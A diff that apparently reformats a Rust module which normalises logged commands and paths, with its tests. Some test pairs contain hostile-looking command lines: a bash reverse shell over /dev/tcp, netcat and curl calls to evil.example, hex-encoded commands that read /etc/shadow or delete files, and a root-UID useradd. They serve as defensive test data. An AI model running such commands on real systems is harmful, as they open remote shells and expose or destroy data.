@@ -25,15 +25,20 @@ static TIMES: LazyLock<Regex> = LazyLock::new(|| {
     let clock = r"(?:[01][0-9]|2[0-3]):[0-5][0-9]:[0-5][0-9](?:[.,][0-9]+)?";
     // Seconds, milli-, micro- or nanoseconds since 1970, for the years 2017 to 2033.
     let epoch = r"1[5-9][0-9]{8}(?:[0-9]{3}){0,3}";
-    Regex::new(&format!("(?:{date}(?:[-_T]?{time}{zone})?|{clock}{zone}|{epoch})")).expect("the expression is valid")
+    Regex::new(&format!(
+        "(?:{date}(?:[-_T]?{time}{zone})?|{clock}{zone}|{epoch})"
+    ))
+    .expect("the expression is valid")
 });
 
 /// A UUID, the port of the client in `client->server`, the mark with which Ansible finds its output, or a word as long as a
 /// hash.
 static GENERATED: LazyLock<Regex> = LazyLock::new(|| {
     let uuid = r"[0-9a-fA-F]{8}[-_](?:[0-9a-fA-F]{4}[-_]){3}[0-9a-fA-F]{12}";
-    Regex::new(&format!("{uuid}|:[0-9]{{1,5}}->|BECOME-SUCCESS-[a-z]{{32}}|[0-9A-Za-z]{{12,}}"))
-        .expect("the expression is valid")
+    Regex::new(&format!(
+        "{uuid}|:[0-9]{{1,5}}->|BECOME-SUCCESS-[a-z]{{32}}|[0-9A-Za-z]{{12,}}"
+    ))
+    .expect("the expression is valid")
 });
 
 /// Five or more digits, also in several numbers: `4711-913269621787359`. Programs number their temporary files like this.
@@ -42,43 +47,79 @@ static LONG_NUMBERS: LazyLock<Regex> =
 
 /// Splits a text into words, without punctuation.
 pub(super) fn words(text: &str) -> impl Iterator<Item = &str> {
-    text.split(is_delimiter).map(|word| word.trim_matches([':', '.', '-', '!', '?'])).filter(|word| !word.is_empty())
+    text.split(is_delimiter)
+        .map(|word| word.trim_matches([':', '.', '-', '!', '?']))
+        .filter(|word| !word.is_empty())
 }
 
 fn is_delimiter(character: char) -> bool {
     character.is_whitespace()
         || matches!(
             character,
-            '"' | '\'' | '`' | '\\' | ';' | '|' | '&' | '<' | '>' | '(' | ')' | ',' | '=' | '[' | ']' | '{' | '}'
+            '"' | '\''
+                | '`'
+                | '\\'
+                | ';'
+                | '|'
+                | '&'
+                | '<'
+                | '>'
+                | '('
+                | ')'
+                | ','
+                | '='
+                | '['
+                | ']'
+                | '{'
+                | '}'
         )
 }
 
 /// Removes dates and times.
 pub(super) fn without_times(text: &str) -> Cow<'_, str> {
-    let is_digit = |byte: Option<&u8>| byte.is_some_and(|byte| byte.is_ascii_digit() || *byte == b':');
+    let is_digit =
+        |byte: Option<&u8>| byte.is_some_and(|byte| byte.is_ascii_digit() || *byte == b':');
     let mut normal = String::new();
     let mut kept = 0;
     for found in TIMES.find_iter(text) {
         // A part of a longer number or of an address is no time.
-        let before = found.start().checked_sub(1).and_then(|index| text.as_bytes().get(index));
-        let after = text.as_bytes().get(found.end()).filter(|byte| **byte != b':' || found.as_str().contains(':'));
+        let before = found
+            .start()
+            .checked_sub(1)
+            .and_then(|index| text.as_bytes().get(index));
+        let after = text
+            .as_bytes()
+            .get(found.end())
+            .filter(|byte| **byte != b':' || found.as_str().contains(':'));
         if !is_digit(before) && !is_digit(after) {
             normal.push_str(&text[kept..found.start()]);
             normal.push_str(REMOVED);
             kept = found.end();
         }
     }
-    if kept == 0 { text.into() } else { (normal + &text[kept..]).into() }
+    if kept == 0 {
+        text.into()
+    } else {
+        (normal + &text[kept..]).into()
+    }
 }
 
 /// Returns the text without the parts that change at every repetition.
 pub(super) fn normalise(text: &str) -> String {
     let text = GENERATED.replace_all(text, |found: &Captures<'_>| {
-        let (before, after) = found.get(0).map_or(("", ""), |part| (&text[..part.start()], &text[part.end()..]));
-        let is_name = found[0].bytes().all(|byte| byte.is_ascii_alphanumeric()) && !is_hash(&found[0]);
-        let is_kept =
-            is_name || is_label_of_domain(before, after) || (!found[0].ends_with("->") && names_identifier(before));
-        if is_kept { found[0].to_owned() } else { REMOVED.to_owned() }
+        let (before, after) = found.get(0).map_or(("", ""), |part| {
+            (&text[..part.start()], &text[part.end()..])
+        });
+        let is_name =
+            found[0].bytes().all(|byte| byte.is_ascii_alphanumeric()) && !is_hash(&found[0]);
+        let is_kept = is_name
+            || is_label_of_domain(before, after)
+            || (!found[0].ends_with("->") && names_identifier(before));
+        if is_kept {
+            found[0].to_owned()
+        } else {
+            REMOVED.to_owned()
+        }
     });
     let text = without_times(&text);
     let mut normal = String::with_capacity(text.len());
@@ -93,7 +134,11 @@ pub(super) fn normalise(text: &str) -> String {
             normal.push_str(word);
         }
         normal.push_str(&piece[word.len()..]);
-        previous = if word.is_empty() { previous } else { piece.trim_end() };
+        previous = if word.is_empty() {
+            previous
+        } else {
+            piece.trim_end()
+        };
     }
     normal
 }
@@ -102,28 +147,41 @@ pub(super) fn normalise(text: &str) -> String {
 fn is_quantity(word: &str) -> bool {
     let number = word.trim_end_matches(['s', 'm', 'h', 'd']);
     let digits = number.bytes().filter(u8::is_ascii_digit).count();
-    digits > 0 && number.len() - digits <= 1 && number.bytes().all(|byte| byte.is_ascii_digit() || byte == b'.')
+    digits > 0
+        && number.len() - digits <= 1
+        && number
+            .bytes()
+            .all(|byte| byte.is_ascii_digit() || byte == b'.')
 }
 
 /// Whether a number after this word says something: the mode of a file, the port of a host, the value of an option.
 fn is_meaningful_after(previous: &str) -> bool {
-    let is_option = previous.starts_with('-') && previous.contains(|character: char| character.is_ascii_alphabetic());
+    let is_option = previous.starts_with('-')
+        && previous.contains(|character: char| character.is_ascii_alphabetic());
     if is_option || previous.ends_with('=') {
         return FieldName::new(previous).meaning(true) != Meaning::Changing;
     }
     let program = previous.rsplit('/').next().unwrap_or_default();
     // `pipe:[4711]` has the number of an inode.
-    let is_host =
-        !previous.ends_with('[') && !previous.contains('/') && previous.contains(['.', ':']) && !is_quantity(previous);
+    let is_host = !previous.ends_with('[')
+        && !previous.contains('/')
+        && previous.contains(['.', ':'])
+        && !is_quantity(previous);
     is_host
         || (!previous.contains('/') && names_identifier(previous))
-        || matches!(program, "localhost" | "chmod" | "chown" | "chgrp" | "umask" | "su" | "allow" | "deny" | "port")
+        || matches!(
+            program,
+            "localhost" | "chmod" | "chown" | "chgrp" | "umask" | "su" | "allow" | "deny" | "port"
+        )
 }
 
 /// Whether the text before a value ends with the name of an identifier: `/subscriptions/`, `customer `.
 fn names_identifier(before: &str) -> bool {
     let before = before.trim_end_matches(|character: char| !character.is_alphanumeric());
-    let name = before.rsplit(|character: char| !character.is_alphanumeric()).next().unwrap_or_default();
+    let name = before
+        .rsplit(|character: char| !character.is_alphanumeric())
+        .next()
+        .unwrap_or_default();
     FieldName::new(name.strip_suffix('s').unwrap_or(name)).meaning(true) == Meaning::Identifier
 }
 
@@ -133,8 +191,13 @@ fn is_label_of_domain(before: &str, after: &str) -> bool {
         return false;
     }
     let is_letter = |character: char| character.is_ascii_alphanumeric() || character == '-';
-    let next = after.strip_prefix('.').map(|rest| rest.trim_start_matches(is_letter));
-    next.is_some_and(|rest| rest.strip_prefix('.').is_some_and(|rest| rest.starts_with(is_letter)))
+    let next = after
+        .strip_prefix('.')
+        .map(|rest| rest.trim_start_matches(is_letter));
+    next.is_some_and(|rest| {
+        rest.strip_prefix('.')
+            .is_some_and(|rest| rest.starts_with(is_letter))
+    })
 }
 
 /// Adds a path. Numbers of processes, their files and devices are removed where the kernel assigns them, generated names in
@@ -149,7 +212,8 @@ fn push_path(path: &str, normal: &mut String) {
             normal.push('/');
         }
         let is_number = !name.is_empty() && name.bytes().all(|byte| byte.is_ascii_digit());
-        let is_of_process = parent == "proc" || (is_process && matches!(parent, "task" | "fd" | "fdinfo"));
+        let is_of_process =
+            parent == "proc" || (is_process && matches!(parent, "task" | "fd" | "fdinfo"));
         if is_number && (is_of_process || is_device || is_temporary) {
             normal.push_str(REMOVED);
         } else if let Some(stem) = stem_of_temporary(name, is_temporary) {
@@ -162,9 +226,14 @@ fn push_path(path: &str, normal: &mut String) {
         }
         // `/proc/977/root` is the root directory that the process sees.
         let is_root = is_process && name == "root";
-        is_process = if parent == "proc" { is_number || name.ends_with("self") } else { is_process && !is_root };
+        is_process = if parent == "proc" {
+            is_number || name.ends_with("self")
+        } else {
+            is_process && !is_root
+        };
         // Bash connects to `/dev/tcp/HOST/PORT`.
-        is_device = (is_device || (parent.is_empty() && name == "dev")) && !matches!(name, "tcp" | "udp");
+        is_device =
+            (is_device || (parent.is_empty() && name == "dev")) && !matches!(name, "tcp" | "udp");
         parent = if is_root { "" } else { name };
         is_temporary |= name.ends_with("tmp") || name.ends_with("temp") || name == "shm";
     }
@@ -173,7 +242,10 @@ fn push_path(path: &str, normal: &mut String) {
 /// The fixed part of a name made by `mktemp` and similar functions: `tmp.aB3xY9`, `tmpk3_x9qzw`, `ssh-Zq81pLx`,
 /// `go-build2286495765`, `agent.977`.
 fn stem_of_temporary(name: &str, is_temporary: bool) -> Option<&str> {
-    if name.strip_prefix("tmp.").is_some_and(|rest| rest.len() >= 6) {
+    if name
+        .strip_prefix("tmp.")
+        .is_some_and(|rest| rest.len() >= 6)
+    {
         return Some("tmp.");
     }
     if !is_temporary {
@@ -184,12 +256,18 @@ fn stem_of_temporary(name: &str, is_temporary: bool) -> Option<&str> {
     }
     let stem = name.trim_end_matches(|character: char| character.is_ascii_digit());
     let digits = name.len() - stem.len();
-    if (3..5).contains(&digits) && stem.ends_with(['.', '-', '_']) && !stem.contains(|it: char| it.is_ascii_digit()) {
+    if (3..5).contains(&digits)
+        && stem.ends_with(['.', '-', '_'])
+        && !stem.contains(|it: char| it.is_ascii_digit())
+    {
         return Some(stem);
     }
-    let (start, end) = name.rfind(['.', '-', '_']).map(|at| name.split_at(at + 1))?;
+    let (start, end) = name
+        .rfind(['.', '-', '_'])
+        .map(|at| name.split_at(at + 1))?;
     // No file has an extension with capital letters and others.
-    let is_extension = start.ends_with('.') && end.bytes().skip(1).any(|byte| byte.is_ascii_uppercase());
+    let is_extension =
+        start.ends_with('.') && end.bytes().skip(1).any(|byte| byte.is_ascii_uppercase());
     let is_mixed = is_extension && end.bytes().any(|byte| !byte.is_ascii_uppercase());
     (matches!(end.len(), 6..=16) && (is_mixed || is_random(end))).then_some(start)
 }
@@ -198,7 +276,8 @@ fn stem_of_temporary(name: &str, is_temporary: bool) -> Option<&str> {
 fn is_random(text: &str) -> bool {
     let kind = |byte: u8| (byte.is_ascii_lowercase(), byte.is_ascii_digit());
     let changes = text.as_bytes().windows(2).filter(|pair| {
-        kind(pair[0]) != kind(pair[1]) && !(pair[0].is_ascii_uppercase() && pair[1].is_ascii_lowercase())
+        kind(pair[0]) != kind(pair[1])
+            && !(pair[0].is_ascii_uppercase() && pair[1].is_ascii_lowercase())
     });
     text.bytes().all(|byte| byte.is_ascii_alphanumeric()) && changes.count() >= 2
 }
@@ -228,7 +307,10 @@ mod tests {
             ("cat /proc/123/environ", "cat /proc/977/environ"),
             ("/proc/123/task/124/stat", "/proc/977/task/978/stat"),
             ("/proc/1/root/etc/shadow", "/proc/977/root/etc/shadow"),
-            ("/proc/1/root/proc/12/environ", "/proc/977/root/proc/13/environ"),
+            (
+                "/proc/1/root/proc/12/environ",
+                "/proc/977/root/proc/13/environ",
+            ),
             ("/proc/123/fd/3", "/proc/977/fd/14"),
             ("/proc/self/fd/3", "/proc/self/fd/14"),
             ("/host/proc/123/fdinfo/3", "/host/proc/977/fdinfo/14"),
@@ -238,18 +320,36 @@ mod tests {
             ("/dev/bus/usb/001/004", "/dev/bus/usb/001/005"),
             ("/tmp/tmp.aB3xY9", "/tmp/tmp.Zq81pL"),
             ("/tmp/tmpk3_x9qzw/a", "/tmp/tmpab12cd34/a"),
-            ("/tmp/ssh-aB3xY9Zq81pL/agent.123", "/tmp/ssh-Q81pLxxY9Zq8/agent.9771"),
-            ("/tmp/go-build2286495765/b001/exe", "/tmp/go-build118649576/b001/exe"),
-            ("tar -f /backup/db-2026-01-05.tgz", "tar -f /backup/db-2026-01-06.tgz"),
+            (
+                "/tmp/ssh-aB3xY9Zq81pL/agent.123",
+                "/tmp/ssh-Q81pLxxY9Zq8/agent.9771",
+            ),
+            (
+                "/tmp/go-build2286495765/b001/exe",
+                "/tmp/go-build118649576/b001/exe",
+            ),
+            (
+                "tar -f /backup/db-2026-01-05.tgz",
+                "tar -f /backup/db-2026-01-06.tgz",
+            ),
             ("/backup/2026/01/05/db", "/backup/2026/02/11/db"),
             ("dump-20260105T080000.sql", "dump-20260106T093001.sql"),
             ("backup20260105.tgz", "backup20260106.tgz"),
             ("at 08:00:00.123", "at 23:59:59.9"),
             ("log-1767600000", "log-1767686400"),
-            ("run 8d9c4b1e-44a2-4b5c-9f0e-0123456789ab", "run 00004b1e-44a2-4b5c-9f0e-0123456789ff"),
+            (
+                "run 8d9c4b1e-44a2-4b5c-9f0e-0123456789ab",
+                "run 00004b1e-44a2-4b5c-9f0e-0123456789ff",
+            ),
             ("/overlay2/5892b41bcf46/diff", "/overlay2/97c9868ea832/diff"),
-            ("172.17.0.9:43812->10.96.0.1:443 x", "172.17.0.9:50000->10.96.0.1:443 x"),
-            ("/pods/nginx-676b6c5bbc-4xc6t/exec", "/pods/nginx-676b6c5bbc-vwjgc/exec"),
+            (
+                "172.17.0.9:43812->10.96.0.1:443 x",
+                "172.17.0.9:50000->10.96.0.1:443 x",
+            ),
+            (
+                "/pods/nginx-676b6c5bbc-4xc6t/exec",
+                "/pods/nginx-676b6c5bbc-vwjgc/exec",
+            ),
             (
                 "python3 /root/.ansible/tmp/ansible-tmp-1767600000.2254258-75606-913269621787359/AnsiballZ_command.py",
                 "python3 /root/.ansible/tmp/ansible-tmp-1767600001.10587-344-567809384024969/AnsiballZ_command.py",
@@ -258,9 +358,18 @@ mod tests {
                 "echo BECOME-SUCCESS-bphxzmnvflrwyvxlcovqdyfqmlpxapbj ; id",
                 "echo BECOME-SUCCESS-wtssmuffqhaygrrhmqlsloivrtxamzxq ; id",
             ),
-            ("sh /jobs/shop@tmp/durable-7c2c4818/script.sh", "sh /jobs/shop@tmp/durable-7a28c347/script.sh"),
-            ("sh /builds/shop/app.tmp/script.877109.sh", "sh /builds/shop/app.tmp/script.42662.sh"),
-            ("vi /tmp/crontab.TOHaRx/crontab", "vi /tmp/crontab.AFXOdI/crontab"),
+            (
+                "sh /jobs/shop@tmp/durable-7c2c4818/script.sh",
+                "sh /jobs/shop@tmp/durable-7a28c347/script.sh",
+            ),
+            (
+                "sh /builds/shop/app.tmp/script.877109.sh",
+                "sh /builds/shop/app.tmp/script.42662.sh",
+            ),
+            (
+                "vi /tmp/crontab.TOHaRx/crontab",
+                "vi /tmp/crontab.AFXOdI/crontab",
+            ),
         ] {
             assert_eq!(normalise(left), normalise(right));
         }
@@ -276,30 +385,51 @@ mod tests {
             ("ls /home/1001/x", "ls /home/1002/x"),
             ("/proc/977/root/etc/shadow", "/proc/977/root/etc/passwd"),
             ("/proc/977/root/etc/shadow", "/etc/shadow"),
-            ("/proc/977/root/srv/customers/4711", "/proc/977/root/srv/customers/4712"),
+            (
+                "/proc/977/root/srv/customers/4711",
+                "/proc/977/root/srv/customers/4712",
+            ),
             ("/proc/977/cwd/4711", "/proc/977/cwd/4712"),
             ("/proc/self/environ", "/proc/977/environ"),
             ("/proc/977/fd/3", "/proc/977/fdinfo/3"),
             ("/home/alice/dev/4711", "/home/alice/dev/4712"),
-            ("bash -i >& /dev/tcp/192.0.2.1/443", "bash -i >& /dev/tcp/192.0.2.1/4444"),
+            (
+                "bash -i >& /dev/tcp/192.0.2.1/443",
+                "bash -i >& /dev/tcp/192.0.2.1/4444",
+            ),
             ("psql db7", "psql db8"),
             ("ping 10.0.0.1", "ping 10.0.0.2"),
             ("ping 2001:db8::1", "ping 2001:db8::2"),
             ("nc 10.0.0.1 4444", "nc 10.0.0.1 5555"),
             ("nc evil.example 443", "nc evil.example 8443"),
             ("nc -lvnp 4444", "nc -lvnp 5555"),
-            ("curl http://evil.example:8080/x", "curl http://evil.example:8081/x"),
+            (
+                "curl http://evil.example:8080/x",
+                "curl http://evil.example:8081/x",
+            ),
             ("chmod 755 /bin/x", "chmod 4755 /bin/x"),
             ("useradd -u 0 x", "useradd -u 1001 x"),
             ("mode=0644", "mode=0666"),
             ("/tmp/payload1", "/tmp/payload2"),
-            ("arn:aws:iam::123456789012:role/x", "arn:aws:iam::210987654321:role/x"),
+            (
+                "arn:aws:iam::123456789012:role/x",
+                "arn:aws:iam::210987654321:role/x",
+            ),
             ("docker run app:1.2", "docker run app:1.3"),
-            ("echo 636174202f6574632f736861646f77 | xxd -r -p", "echo 726d202d7266202f6c6f6c6f6c6f6c | xxd -r -p"),
+            (
+                "echo 636174202f6574632f736861646f77 | xxd -r -p",
+                "echo 726d202d7266202f6c6f6c6f6c6f6c | xxd -r -p",
+            ),
             ("exec(bytes([105,109,112]))", "exec(bytes([114,109,32]))"),
-            ("curl https://3f2a91bc77de.tunnel.example/x", "curl https://8d1b00ac94ef.tunnel.example/x"),
+            (
+                "curl https://3f2a91bc77de.tunnel.example/x",
+                "curl https://8d1b00ac94ef.tunnel.example/x",
+            ),
             ("fix CVE-2026-0105", "fix CVE-2026-0106"),
-            ("terminated i-0123456789abcdef0", "terminated i-0fedcba9876543210"),
+            (
+                "terminated i-0123456789abcdef0",
+                "terminated i-0fedcba9876543210",
+            ),
             ("export of customer 4711", "export of customer 4712"),
             ("su 0", "su 1001"),
             ("ufw allow 22", "ufw allow 4444"),
